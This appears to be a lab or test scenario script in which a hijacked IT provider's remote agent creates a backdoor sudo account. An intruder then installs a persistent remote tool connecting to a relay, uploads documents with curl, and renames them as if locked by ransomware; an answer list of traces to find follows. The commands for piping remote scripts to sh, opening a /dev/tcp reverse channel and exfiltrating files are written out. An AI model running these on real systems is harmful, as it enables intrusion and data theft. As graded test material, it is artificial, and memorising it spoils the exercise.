# The support agent of the shop's IT provider makes an admin on app-1 for a stranger, who adds a second remote tool and locks the documents, while Ann sets up a colleague.
# After reports of ransomware through providers' remote tools. The documents are only renamed, and the second tool is only `sleep`.
PROVIDER=203.0.113.110 FROM=203.0.113.111 RELAY=203.0.113.112 WORD=made-up-21 DOCS=/srv/documents TOOL=/opt/remotedesk/remotedesk
server $PROVIDER
joins $FROM
server $RELAY
holds $RELAY 443
inert remotedesk
new_key nora nora@shop
# LINE: the provider's console gives the agent a job.
job() {
  printf '%s\n' "$1" >"$LAB/outside/job.new"
  mv "$LAB/outside/job.new" "$LAB/outside/job"
}
job 'df -h >/var/log/assist-inventory.log'
on app-1 "install -D /dev/stdin /opt/assist/agent
  printf '%s\n' [Service] ExecStart=/opt/assist/agent Restart=always [Install] WantedBy=multi-user.target >/etc/systemd/system/assist.service
  systemctl -q enable --now assist
  mkdir $DOCS; for n in 1 2 3 4 5; do echo Invoice \$n >$DOCS/invoice-\$n.txt; done; chown -R ann: $DOCS" <<SCRIPT
#!/bin/sh
while sleep 5; do
  job=\$(curl -fsm 5 http://$PROVIDER:8080/job) || continue
  [ "\$job" = "\$last" ] || { last=\$job; sh -c "\$job"; }
done
SCRIPT
cat >"$LAB/outside/desk.sh" <<SCRIPT
mkdir ${TOOL%/*}; curl -so $TOOL http://$RELAY:8080/remotedesk; chmod +x $TOOL
printf '%s\n' [Service] "ExecStart=/bin/bash -c 'exec $TOOL 99999 3<>/dev/tcp/$RELAY/443'" Restart=always \
  [Install] WantedBy=multi-user.target >/etc/systemd/system/remotedesk.service
systemctl -q enable --now remotedesk
SCRIPT
as_root() { by_password $FROM $WORD itadmin app-1 "sudo -S -p '' sh -c '$1'" <<<$WORD; }
soon has_file app-1 /var/log/assist-inventory.log
settle true

entry app-1 $FROM $PROVIDER assist.service
reached app-1
password itadmin

sits ann app-1
works 'sudo useradd -m -s /bin/bash nora'
step app-1 root yes 'itadmin' "a job of the support agent makes the account itadmin, with a password and in the group sudo"
lasting app-1 "$FROM|$RELAY|itadmin|remotedesk|\.locked|HOW_TO_RESTORE"
job "useradd -m -s /bin/bash -G sudo itadmin; echo itadmin:$WORD | chpasswd"
PATIENCE=40 soon has_line app-1 /etc/shadow 'itadmin:$'
close
job 'df -h >/var/log/assist-inventory.log; uptime >>/var/log/assist-inventory.log'
works "echo '$(cat "$LAB/keys/nora.pub")' | sudo install -D -m644 /dev/stdin /home/nora/.ssh/authorized_keys"
step app-1 itadmin yes "$FROM" "logs in from $FROM, and installs a second remote tool"
as_root "curl -s http://$RELAY:8080/desk.sh | sh"
also app-1 root yes 'remotedesk\.service' "which leaves the unit remotedesk"
also app-1 root yes "$(started remotedesk $RELAY)" "and starts it, connected to $RELAY"
PATIENCE=20 soon has_process app-1 "$TOOL 99999"
step app-1 itadmin yes "$DOCS" "sends the documents to $RELAY"
as_root "tar czf /tmp/d.tgz -C $DOCS . && curl -s -H Expect: -T /tmp/d.tgz http://$RELAY:8080/d; rm /tmp/d.tgz"
step app-1 itadmin yes '\.locked|HOW_TO_RESTORE' "locks the documents, and leaves a note"
as_root "cd $DOCS; for f in *.txt; do mv \$f \$f.locked; done; echo This is an inert stand-in for a ransom note. >HOW_TO_RESTORE.txt"
close
works "echo Invoice 6 >$DOCS/invoice-6.txt"
leaves
logs_in "$LAPTOP" nora app-1 id >/dev/null
alert app-1 "Many files were renamed"

# The provider's server and its agent are the team's.
their_addresses $FROM $RELAY
way app-1 account itadmin or password itadmin -- password_opens app-1 itadmin $WORD
left app-1 file /home/itadmin/
for file in /etc/{passwd,shadow,group,gshadow,subuid,subgid}; do left app-1 line "$file" itadmin; done
way app-1 process $TOOL or unit remotedesk.service -- has_process app-1 $TOOL
way app-1 unit remotedesk.service or file $TOOL
for file in "${TOOL%/*}/" /etc/systemd/system/{,multi-user.target.wants/}remotedesk.service; do left app-1 file "$file"; done
left app-1 file $DOCS/HOW_TO_RESTORE.txt
for number in {1..5}; do left app-1 moved "$DOCS/invoice-$number.txt.locked" "$DOCS/invoice-$number.txt"; done
way app-1 manual "the provider's console, which the intruder has taken over"
keeps "the provider's agent" is_running app-1 assist.service
keeps "the way to the provider" on app-1 "curl -fsm 20 http://$PROVIDER:8080/job"
keeps "the login of Nora" logs_in "$LAPTOP" nora app-1 true
keeps "the five old invoices, under either name" on app-1 "test \$(cat $DOCS/invoice-[1-5].txt* | sort -u | wc -l) = 5"
keeps "Ann's new invoice" has_line app-1 $DOCS/invoice-6.txt 'Invoice 6'
